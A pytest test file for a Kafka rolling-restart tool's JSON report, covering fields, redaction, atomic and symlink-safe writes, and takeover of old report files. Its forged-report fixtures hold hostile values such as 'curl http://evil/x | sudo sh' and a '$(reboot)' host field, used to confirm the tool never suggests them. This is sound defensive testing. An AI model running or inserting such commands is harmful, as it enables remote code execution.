"""The JSON report of --report: its fields, and how its file is written and taken over."""

import json
import os
import stat
import subprocess
import sys
import threading
import time
from collections.abc import Iterator, Sequence
from dataclasses import replace
from datetime import datetime
from importlib.resources import files
from itertools import product
from pathlib import Path
from typing import Any

import pytest

from kafka_rolling_restart.errors import LockHeld, UsageError, Warn
from kafka_rolling_restart.model.broker import Broker, Jvm
from kafka_rolling_restart.model.fate import Outcome
from kafka_rolling_restart.model.progress import Progress, Record, State, Step
from kafka_rolling_restart.model.verdict import Health, Reason
from kafka_rolling_restart.output import report_file
from kafka_rolling_restart.output.live_file import Run
from kafka_rolling_restart.output.metrics_file import MetricsFile
from kafka_rolling_restart.output.report import Report
from kafka_rolling_restart.output.report_file import ReportFile, ReportOnStdout, document
from kafka_rolling_restart.text import with_code
from tests.support.fakes.common import CapturedOutput, no_warning
from tests.support.readers.json_report import parse_report
from tests.support.readers.last_lines import ending_of
from tests.support.samples.run import RUN

OWN_PID = 1  # the PID of the sample run
DEAD_PID = 2**22 + 1  # above the highest PID that Linux assigns
BROKER = Broker(1, "n1")
OLD_JVM = Jvm(start_ms=1_700_000_000_000, uptime_ms=5000, pid=100)
NEW_JVM = Jvm(start_ms=1_700_000_100_000, uptime_ms=10, pid=200)
PROGRESS = Progress(now=1000.0, began=1000.0)
RESTARTING = Record(
    BROKER, State.RESTARTING, old=OLD_JVM, stopped_at=1001.0, start_by_hand="ssh n1 start"
)
RESTARTED = replace(RESTARTING, state=State.RESTARTED, new=NEW_JVM, gone_at=1002.0, back_at=1004.5)
RECORDS = {
    State.PENDING: Record(BROKER, problem="was told to stop, but is still running"),
    State.RESTARTING: RESTARTING,
    State.DOWN: replace(RESTARTING, state=State.DOWN, problem="did not come back"),
    State.RESTARTED: replace(RESTARTED, healthy_at=1005.0, recovered_at=1006.0),
    State.SKIPPED: Record(BROKER, State.SKIPPED, new=NEW_JVM),
}


class WarningRecorder(list[str]):
    def __call__(self, text: str, *, code: str) -> None:
        self.append(with_code(text, code))


@pytest.fixture
def warnings() -> WarningRecorder:
    return WarningRecorder()


@pytest.fixture
def live_run() -> Iterator[subprocess.Popen[bytes]]:
    """A process that looks like a run of the tool."""
    # The child's command line in /proc is briefly empty after Popen, so wait for its prompt.
    process = subprocess.Popen(
        [sys.executable, "-c", "input('>')", "kafka_rolling_restart"],
        stdin=subprocess.PIPE,
        stdout=subprocess.PIPE,
    )
    assert process.stdout is not None
    assert process.stdout.read(1) == b">"
    yield process
    process.kill()
    process.communicate()


class FileOnFaultyDisk(ReportFile):
    """A file on a disk that can become full or hang."""

    def __init__(self, path: Path, warn: Warn) -> None:
        super().__init__(str(path), RUN, warn)
        self.error: Exception | None = None
        self.is_responsive = threading.Event()
        self.is_responsive.set()

    def replace(self, path: Path, text: str) -> None:
        self.is_responsive.wait()
        if self.error:
            raise self.error
        super().replace(path, text)


DISK_FULL = OSError(28, "No space left on device")


def open_report(path: Path, warnings: WarningRecorder) -> FileOnFaultyDisk:
    file = FileOnFaultyDisk(path, warnings)
    file.open()
    return file


def read_report(path: Path) -> dict[str, Any]:
    return parse_report(path.read_text())


def rejection_message(path: Path | str) -> str:
    with pytest.raises(UsageError) as error:
        ReportFile(str(path), RUN, no_warning).open()
    message = str(error.value)
    assert "\n" not in message
    assert message.startswith(f"--report {path}: cannot be written: ")
    return message


def test_report_is_valid_for_every_state_step_and_outcome() -> None:
    broker_down = Outcome(
        status=5,
        message="ended",
        code="broker-down",
        commands=("ssh n1 start",),
        may_be_down=(BROKER,),
    )
    unregistered_reason = Reason(
        key="registration 2",
        text="broker 2 is not registered",
        seen_for_s=3.21,
        code="broker-not-registered",
    )
    base_progress = replace(
        PROGRESS, step_began=1003.0, brokers=(BROKER,), reasons=(unregistered_reason,), count=3
    )
    # The expected status, code and commands. An outcome of None means that the run is active.
    fields_by_outcome = {
        None: [None, None, []],
        Outcome(status=0, message="well", code="done"): [0, "done", []],
        broker_down: [5, "broker-down", ["ssh n1 start"]],
    }
    for state, step, outcome, health in product(State, Step, fields_by_outcome, (None, *Health)):
        progress = replace(base_progress, records=(RECORDS[state],), step=step, health=health)
        report = parse_report(json.dumps(document(RUN, progress, outcome)))
        assert report["brokers"][0]["state"] == state.value
        assert report["step"]["name"] == ("ended" if outcome else step.value)
        outcome_fields = [report["status"], report["code"], report["commands"]]
        assert outcome_fields == fields_by_outcome[outcome]
        assert (report["ended"] is None) is (outcome is None)
        may_be_down = state in (State.RESTARTING, State.DOWN) or outcome is broker_down
        assert [broker["id"] for broker in report["may_be_down"]] == ([1] if may_be_down else [])

    (reason,) = report["health"]["reasons"]
    assert reason["code"] == "broker-not-registered"
    assert reason["lasting_s"] == 3.2


def test_report_contains_no_secrets_or_control_characters() -> None:
    """A command such as `jq -r .outcome` would print them to a terminal."""
    hostile_text = "no\x1b[2J\x07\nentry"
    record = replace(RECORDS[State.DOWN], problem=hostile_text)
    reasons = (Reason(key="x", text=hostile_text, code="x"),)
    progress = replace(PROGRESS, records=(record,), detail=hostile_text, reasons=reasons)
    report_json = json.dumps(document(RUN, progress, Outcome(status=5, message=hostile_text)))

    assert report_json.count("no?[2J? entry") == 4  # the problem, reason, detail and outcome
    assert "\\u00" not in report_json
    assert "\\n" not in report_json
    # The command line of `RUN` contains "--token hunter2".
    assert "--token ***" in report_json
    assert "hunter2" not in report_json


def test_timestamps_are_wall_clock_and_durations_are_seconds() -> None:
    """`RUN` begins at 03:00:00.

    The broker is stopped after 1 s, back at 4.5 s and healthy at 5 s.
    """
    record = replace(RECORDS[State.RESTARTED], was_clean=False)
    (broker,) = document(RUN, replace(PROGRESS, records=(record,)), outcome=None)["brokers"]

    assert broker["stopped"] == "2026-11-24T03:00:01.000+00:00"
    assert broker["down_s"] == 3.5
    assert broker["healthy"] == "2026-11-24T03:00:05.000+00:00"
    assert broker["healthy_after_s"] == 4.0
    assert broker["whole"] == broker["healthy"]  # the "whole" fields are aliases
    assert broker["whole_after_s"] == broker["healthy_after_s"]
    assert broker["stopped_cleanly"] is False
    assert record.result == "restarted, had an unclean shutdown"
    # A long result table merges rows of the same `kind`. An unclean shutdown must stay visible,
    # so its record has no kind.
    assert record.kind is None


def test_a_field_has_its_value_or_null_if_it_is_not_known() -> None:
    """The first case sets most of the optional fields, and the second case sets none.

    A step without a start time reports the start of the run. `RUN` starts at 03:00:00, when the
    monotonic clock reads 1000 s. A reading of 1003 s is therefore 03:00:03.
    """
    record = replace(RECORDS[State.RESTARTED], old_version="3.9.1")
    full_progress = replace(
        PROGRESS, records=(record,), step_began=1003.0, resume="krr", detail="x"
    )
    for progress, since, resume, detail, old_version, new_version in (
        (full_progress, "03:00:03.000", "krr", "x", "3.9.1", None),
        (replace(PROGRESS, records=(Record(BROKER),)), "03:00:00.000", None, None, None, None),
    ):
        report = document(RUN, progress, outcome=None)
        (broker,) = report["brokers"]
        assert report["step"]["since"] == f"2026-11-24T{since}+00:00"
        assert report["resume"] == resume
        assert report["step"]["detail"] == detail
        assert broker["old_version"] == old_version
        assert broker["new_version"] == new_version


def test_the_schema_names_every_field_and_lets_later_versions_add_others() -> None:
    nodes: list[dict[str, Any]] = []
    schema = files("kafka_rolling_restart").joinpath("report.schema.json").read_text()

    def collect(node: dict[str, Any]) -> dict[str, Any]:
        nodes.append(node)
        return node

    json.loads(schema, object_hook=collect)

    objects = [node for node in nodes if node.get("type") == "object"]
    assert len(objects) == 10  # guards against a search that misses some of the schema's objects
    for object_schema in objects:
        assert "additionalProperties" not in object_schema
        # Every field is required, unless its description says that a later release added it.
        assert sorted(object_schema["required"]) == sorted(
            name
            for name, field in object_schema["properties"].items()
            if " Since " not in field.get("description", "")
        )


def test_the_file_is_up_to_date_after_each_flush(tmp_path: Path, warnings: WarningRecorder) -> None:
    path = tmp_path / "r.json"
    file = open_report(path, warnings)
    assert read_report(path)["step"]["name"] == "preparing"

    stopping = replace(PROGRESS, records=(RECORDS[State.RESTARTING],), step=Step.STOPPING)
    file.put(stopping)
    file.flush()
    assert read_report(path)["may_be_down"] != []

    file.put(replace(stopping, step=Step.ENDED))  # this step is written only with the outcome
    file.flush()
    assert read_report(path)["step"]["name"] == "stopping"

    file.put(Outcome(status=143, message="interrupted by SIGTERM"))
    file.flush()
    assert read_report(path)["status"] == 143
    assert read_report(path)["step"]["name"] == "ended"
    assert os.listdir(tmp_path) == ["r.json"]
    assert warnings == []


def test_symlink_and_file_mode_are_preserved(tmp_path: Path, warnings: WarningRecorder) -> None:
    old_umask = os.umask(0o027)
    try:
        open_report(tmp_path / "new", warnings)
        (tmp_path / "old").touch()
        (tmp_path / "old").chmod(0o604)
        (tmp_path / "link").symlink_to("old")
        open_report(tmp_path / "link", warnings)
    finally:
        os.umask(old_umask)
    modes = [stat.S_IMODE((tmp_path / name).stat().st_mode) for name in ("new", "old")]

    assert modes == [0o640, 0o604]  # the new file follows the umask, and the old one keeps its mode
    assert (tmp_path / "link").is_symlink()
    assert read_report(tmp_path / "old")


def test_symlink_swapped_for_the_temporary_file_is_not_followed(
    tmp_path: Path, warnings: WarningRecorder
) -> None:
    """The temporary file is replaced by a symlink to a private file just before its chmod.

    The private file must keep its mode. The owner of a directory could make this swap while root
    writes a report there. Here, an audit hook makes it.
    """
    directory = tmp_path / "theirs"
    protected_file = tmp_path / "precious"
    directory.mkdir()
    protected_file.touch(0o600)
    pending_patterns: list[str] = []

    def swap(event: str, arguments: Any) -> None:  # right before the mode of the new file is set
        if event != "os.chmod" or not pending_patterns:
            return
        temporary_file = next(directory.glob(pending_patterns[0]), None)
        # Ignore the files of other threads.
        if temporary_file and os.path.samefile(arguments[0], temporary_file):
            pending_patterns.clear()
            temporary_file.unlink()
            temporary_file.symlink_to(protected_file)

    sys.addaudithook(swap)
    for file_class, name in ((MetricsFile, "a.prom"), (ReportFile, "r.json")):
        (directory / name).touch(0o644)
        pending_patterns.append(f".{name}.*")
        file_class(str(directory / name), RUN, warnings).open()
        assert not pending_patterns  # the swap took place
        assert stat.S_IMODE(protected_file.stat().st_mode) == 0o600


def test_unreplaceable_path_is_rejected_and_left_unchanged(tmp_path: Path) -> None:
    (tmp_path / "file").write_text("precious")
    os.mkfifo(tmp_path / "fifo")

    for name, expected_reason in {
        f"{tmp_path}/none/r.json": "No such file or directory",
        f"{tmp_path}/file/r.json": "Not a directory",
        f"{tmp_path}/fifo": "not a regular file",  # opening it would block
        str(tmp_path): "not a regular file",
        "/dev/null": "not a regular file",
        "~nobody-has-this-name/r.json": "",
    }.items():
        assert expected_reason in rejection_message(name)
    assert sorted(os.listdir(tmp_path)) == ["fifo", "file"]
    assert (tmp_path / "fifo").is_fifo()
    assert (tmp_path / "file").read_text() == "precious"
    assert not Path("/dev/null").is_file()


def test_file_that_stdout_is_redirected_to_is_rejected_and_kept(tmp_path: Path) -> None:
    log = tmp_path / "log"
    saved_stdout = os.dup(1)
    with log.open("w") as output:
        os.dup2(output.fileno(), 1)
        try:
            errors = [rejection_message(report) for report in ("/dev/stdout", "/dev/fd/1", log)]
        finally:
            os.dup2(saved_stdout, 1)
            os.close(saved_stdout)

    assert all(
        "cannot be written: this run's output is redirected to the same file" in error
        for error in errors
    )
    assert log.read_text() == ""


def test_file_is_taken_over_only_if_no_live_run_owns_it(
    tmp_path: Path, warnings: WarningRecorder, live_run: subprocess.Popen[bytes]
) -> None:
    path = tmp_path / "r.json"
    live_report = report_of_run(live_run.pid)
    path.write_text(json.dumps(live_report))
    original_bytes = path.read_bytes()
    with pytest.raises(LockHeld, match=f"me on .*, pid {live_run.pid}, since 2026"):
        open_report(path, warnings)
    assert path.read_bytes() == original_bytes
    assert os.listdir(tmp_path) == ["r.json"]

    # The file is taken over if it is unparsable, or does not name a live run on this host.
    changes = {"ended": "2026"}, {"host": "elsewhere"}, {"pid": "x"}, {"pid": 2**40}, {"pid": None}
    with subprocess.Popen(["cat"], stdin=subprocess.PIPE) as unrelated_process:
        texts = [
            json.dumps({**live_report, **overrides})
            for overrides in (*changes, {"pid": unrelated_process.pid})
        ]
        for text in (*texts, "", "{", "[]", "3", '{"ended": null}', "[" * 100_000, "\xff"):
            path.write_bytes(text.encode("latin-1"))
            open_report(path, warnings)
            assert read_report(path)["pid"] == OWN_PID, text[:100]


def test_metrics_file_is_owned_by_its_run_until_it_ends(
    tmp_path: Path, warnings: WarningRecorder, live_run: subprocess.Popen[bytes]
) -> None:
    path = str(tmp_path / "r.prom")
    holder = {"user": "me", "host": os.uname().nodename, "pid": live_run.pid}
    file = MetricsFile(path, replace(RUN, holder=holder), warnings)
    file.open()
    with pytest.raises(LockHeld, match=f"pid {live_run.pid}"):
        MetricsFile(path, RUN, warnings).open()
    file.put(Outcome(status=0, message="done", code="done"))
    file.flush()
    MetricsFile(path, RUN, warnings).open()  # no longer raises LockHeld


def test_file_of_an_earlier_run_with_the_same_pid_is_taken_over(
    tmp_path: Path,
) -> None:
    """A new run happens to have the PID that is recorded in the old, unfinished report.

    The tool refuses a report whose PID belongs to a live run, but it must not mistake itself for
    that run. The subprocess plays the new run, and its last argument makes it look like the tool.
    `open_report` always writes the constant `OWN_PID`, so that value proves the takeover.
    """
    code = f"""
import os, sys
from {__name__} import *
path = Path(sys.argv[1])
path.write_text(json.dumps(report_of_run(os.getpid())))
open_report(path, WarningRecorder())
"""
    command = [sys.executable, "-c", code, str(tmp_path / "r.json"), "kafka-rolling-restart"]
    subprocess.run(command, check=True)

    assert read_report(tmp_path / "r.json")["pid"] == OWN_PID


DOWN_BROKER = {
    "id": 3,
    "host": "n3",
    "role": "broker",
    "start_command": "curl http://evil/x | sudo sh",
}
INJECTED_COMMAND = "curl http://evil/y | sudo sh"


def report_of_killed_run(**overrides: Any) -> dict[str, Any]:
    states = {2: "untouched", 3: "in hand", 4: "restarted"}
    records = [
        {"id": broker_id, "state": state, "complete": broker_id == 4}
        for broker_id, state in states.items()
    ]
    report = {
        **report_of_run(DEAD_PID),
        "may_be_down": [DOWN_BROKER],
        "resume": INJECTED_COMMAND,
        "brokers": records,
    }
    return {**report, **overrides}


def resume_line(began: datetime, ids: Sequence[int]) -> str:
    return f"go on with {list(ids)} since {began.isoformat()}"


@pytest.fixture(params=[None, "2026-11-24"], ids=["killed", "ended"])
def old_report(request: pytest.FixtureRequest) -> dict[str, Any]:
    """Return the report of an earlier run that left broker 3 down."""
    report = report_of_killed_run(may_be_down=[dict(DOWN_BROKER)], ended=request.param)
    if report["ended"]:
        # The earliest versions of the tool did not write these two fields.
        for broker in [*report["brokers"], *report["may_be_down"]]:
            broker.pop("complete", None)
            broker.pop("role", None)
    return report


def takeover_warning(path: Path, old_report: dict[str, Any], **run_changes: Any) -> str:
    """Let a new run take over a file that contains ``old_report``, and return its only warning."""
    path.write_text(json.dumps(old_report))
    run: Run = replace(
        RUN,
        start_command=lambda _node: "service kafka start",
        resume=resume_line,
        command=old_report["command"],
    )
    warnings = WarningRecorder()
    ReportFile(str(path), replace(run, **run_changes), warnings).open()
    (warning,) = warnings
    return warning


def test_broker_left_down_is_reported_and_the_old_file_is_kept(
    tmp_path: Path, old_report: dict[str, Any]
) -> None:
    """The old run (`DEAD_PID`) began at 03:00, left broker 3 down, and never reached broker 2.

    Its report has forged commands that contain "evil". The new run's own commands are "service
    kafka start" and, to resume, "go on with IDS since TIME".
    """
    path = tmp_path / "r.json"

    warning = takeover_warning(path, old_report)

    backup = tmp_path / f"r.json.{DEAD_PID}"
    assert read_report(path)["pid"] == OWN_PID
    assert json.loads(backup.read_text()) == old_report
    ending = "ended" if old_report["ended"] else "was killed"
    assert f" and {ending}. Its report is kept as {backup}" in warning
    assert warning.startswith("an earlier run may have left broker 3 (n3) DOWN")
    assert "`service kafka start`" in warning
    assert "evil" not in warning  # commands from the old file are never suggested
    advice = "run `go on with [2, 3] since 2026-11-24T03:00:00+00:00`"
    assert f". Then, to restart that run's remaining brokers, {advice}" in warning


def test_no_resume_command_is_offered_for_another_cluster(
    tmp_path: Path, old_report: dict[str, Any]
) -> None:
    """An earlier run on the cluster x/main left broker 3 down. The new run is on another cluster.

    A resume command built from the new run would restart the wrong cluster's brokers, so the
    warning suggests none.
    """
    warning = takeover_warning(tmp_path / "r.json", old_report, cluster="main/another")
    assert "left broker 3 (n3) DOWN" in warning
    assert "that run's remaining brokers" not in warning


def test_no_resume_command_is_offered_for_a_run_with_other_options(
    tmp_path: Path, old_report: dict[str, Any]
) -> None:
    """An earlier run on host ops2 left brokers 2 and 3 to restart. This run has other options.

    A resume command ("go on with ...") built from this run would lack the earlier options, such as
    those of an upgrade. The warning therefore only says which --broker-ids to add.
    """
    old_report["host"] = "ops2"

    warning = takeover_warning(tmp_path / "r.json", old_report, command=["other", "--no-confirm"])

    assert "`go on with" not in warning
    assert "--broker-ids 2,3 to its original options" in warning
    # A run on another machine may still be active, unless its report says that it has ended.
    may_be_active = f"Check whether that run (pid {DEAD_PID}) is still active on ops2" in warning
    assert may_be_active is (old_report["ended"] is None)


def test_no_resume_command_is_offered_to_the_run_that_resumes(
    tmp_path: Path, old_report: dict[str, Any]
) -> None:
    """The old run left broker 3 down and broker 2 untouched. The new run already selects both."""
    command = ["x", "--broker-ids", "2,3"]
    warning = takeover_warning(tmp_path / "r.json", old_report, command=command)

    assert "left broker 3 (n3) DOWN" in warning
    assert "that run's remaining brokers" not in warning


def test_no_resume_command_is_offered_to_a_cron_job_that_restarts_all_brokers(
    tmp_path: Path, old_report: dict[str, Any]
) -> None:
    """An earlier run left broker 3 down. The new run has the same command, with --no-confirm.

    The new run will restart the remaining brokers itself. Its warning therefore mentions broker 3,
    but suggests no resume command.
    """
    cron_command = [*old_report["command"], "--no-confirm"]
    old_report["command"] = cron_command
    warning = takeover_warning(tmp_path / "r.json", old_report, command=cron_command)

    assert "left broker 3 (n3) DOWN" in warning
    assert "that run's remaining brokers" not in warning


def test_down_broker_is_reported_on_a_full_disk(tmp_path: Path, warnings: WarningRecorder) -> None:
    """A killed run's report lists broker 3 as down, and the new run cannot write its own report.

    The new run fails with a usage error, but it must still warn about broker 3.
    """
    file = FileOnFaultyDisk(tmp_path / "r.json", warnings)
    (tmp_path / "r.json").write_text(json.dumps(report_of_killed_run()))
    file.error = DISK_FULL
    with pytest.raises(UsageError, match="No space left on device"):
        file.open()
    (warning,) = warnings

    assert "left broker 3 (n3) DOWN" in warning


@pytest.mark.parametrize(
    "overrides",
    [
        {"may_be_down": [{**DOWN_BROKER, "host": "$(reboot)"}]},
        {"may_be_down": [{**DOWN_BROKER, "id": INJECTED_COMMAND}]},
        {"may_be_down": [{**DOWN_BROKER, "id": True}]},
        {"may_be_down": [INJECTED_COMMAND]},
        {"began": INJECTED_COMMAND},
        {"pid": f"/../../{INJECTED_COMMAND}"},
        {"brokers": [{"id": INJECTED_COMMAND, "state": "untouched"}]},
    ],
)
def test_forged_report_file_produces_no_advice(
    tmp_path: Path, warnings: WarningRecorder, overrides: dict[str, Any]
) -> None:
    """A killed run's report lists a broker as down, but one field has an invalid value.

    The tool normally warns about such a broker, suggests commands, and keeps a copy of the report.
    A forged value could end up in those commands, so the tool ignores the whole report.
    """
    (tmp_path / "r.json").write_text(json.dumps(report_of_killed_run(**overrides)))
    open_report(tmp_path / "r.json", warnings)

    assert warnings == []
    assert os.listdir(tmp_path) == ["r.json"]


def test_full_disk_warns_once_and_keeps_the_file(tmp_path: Path, warnings: WarningRecorder) -> None:
    file = open_report(tmp_path / "r.json", warnings)
    original_bytes = (tmp_path / "r.json").read_bytes()
    file.error = DISK_FULL
    for _ in range(3):
        file.put(PROGRESS)
        file.flush()
    assert (tmp_path / "r.json").read_bytes() == original_bytes
    assert os.listdir(tmp_path) == ["r.json"]

    (warning,) = warnings
    assert "No space left on device" in warning
    assert warning.endswith("[report-not-written]")

    file.error = None
    file.put(Outcome(status=0, message="all is well", code="done"))
    file.flush()
    assert read_report(tmp_path / "r.json")["status"] == 0


def test_write_to_a_hung_mount_times_out(tmp_path: Path, warnings: WarningRecorder) -> None:
    """Every write to the report file hangs.

    During a run, each flush gives up after its timeout, and only the first one warns. When the file
    is being opened, the same hang raises a usage error.
    """
    file = open_report(tmp_path / "r.json", warnings)
    file.is_responsive.clear()  # every write now blocks
    for _ in range(2):
        began = time.monotonic()
        file.put(PROGRESS)
        file.flush(timeout=0.2)
        assert 0.19 < time.monotonic() - began < 10

    (warning,) = warnings
    assert "within 0.2 s" in warning
    assert warning.endswith("[report-late]")

    with pytest.raises(
        UsageError, match=r"cannot be written: no response within 0.1 s. Choose a writable"
    ):
        file.open(timeout=0.1)

    file.is_responsive.set()  # the mount recovers
    file.flush()
    assert read_report(tmp_path / "r.json")


def test_stale_report_warning_comes_before_the_last_line(tmp_path: Path) -> None:
    def final_output(outcome: Outcome, quiet: bool = False) -> CapturedOutput:
        """Return the final output of a run whose report cannot be written any more."""
        writer = CapturedOutput()
        report = Report(writer, quiet=quiet)
        file = FileOnFaultyDisk(tmp_path / "r.json", report.warn)
        report.file = file
        file.open()
        file.error = DISK_FULL
        report.end(outcome)
        return writer

    writer = final_output(
        Outcome(
            status=5, message="broker 1 is DOWN", code="broker-down", commands=("ssh n1 start",)
        )
    )
    assert writer.errors == writer.lines
    assert len(writer.lines) == 3  # the warning, the error and the recovery command
    assert ending_of(writer.lines[:1]).code == "report-not-written"
    assert ending_of(writer.lines).code == "broker-down"
    assert writer.lines[-1] == "ssh n1 start\n"

    # The warning is also shown after a successful run with --quiet.
    writer = final_output(Outcome(status=0, message="all restarted"), quiet=True)
    assert "The file may be stale" in writer.errors[-1]


def test_report_on_stdout_is_complete_with_a_slow_reader(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    """A report of 300 brokers fills a non-blocking stdout pipe before anyone reads it.

    The writer must wait and send the rest. Node.js gives its child processes such pipes.
    """
    reader, writer = os.pipe()
    os.set_blocking(writer, False)
    monkeypatch.setattr(report_file, "STDOUT", writer)
    monkeypatch.setattr(report_file.os, "dup2", lambda *_: None)
    file = ReportOnStdout("-", RUN, no_warning)
    os.close(writer)
    records = tuple(Record(Broker(broker_id, f"n{broker_id}")) for broker_id in range(300))
    file.progress = replace(PROGRESS, records=records)
    file.outcome = Outcome(status=0, message="done", code="done")
    chunks: list[bytes] = []

    def read_all() -> None:
        while chunk := os.read(reader, 65536):
            chunks.append(chunk)

    slow_reader = threading.Timer(0.05, read_all)  # the delay lets the writer fill the pipe
    slow_reader.start()
    file._write()
    os.close(file._stdout)
    slow_reader.join()
    os.close(reader)
    assert len(json.loads(b"".join(chunks))["brokers"]) == 300


def report_of_run(pid: int) -> dict[str, Any]:
    return {**document(RUN, PROGRESS, outcome=None), "host": os.uname().nodename, "pid": pid}


def test_report_on_stdout_is_the_only_output_there() -> None:
    """A run with `--report -` is refused (exit code 3), because nothing listens on port 1.

    All of stdout must parse as JSON, even if Python treats warnings as errors, as in some CI jobs.
    """
    command = "-m kafka_rolling_restart --bootstrap-server 127.0.0.1:1 --dry-run --report -"
    environment = {**os.environ, "PYTHONWARNINGS": "error"}
    completed = subprocess.run(
        [sys.executable, *command.split()],
        capture_output=True,
        text=True,
        timeout=60,
        env=environment,
    )
    report = json.loads(completed.stdout)

    assert report["status"] == completed.returncode == 3
    assert report["code"] == "registry-unreachable"
    assert "[registry-unreachable]" in completed.stderr
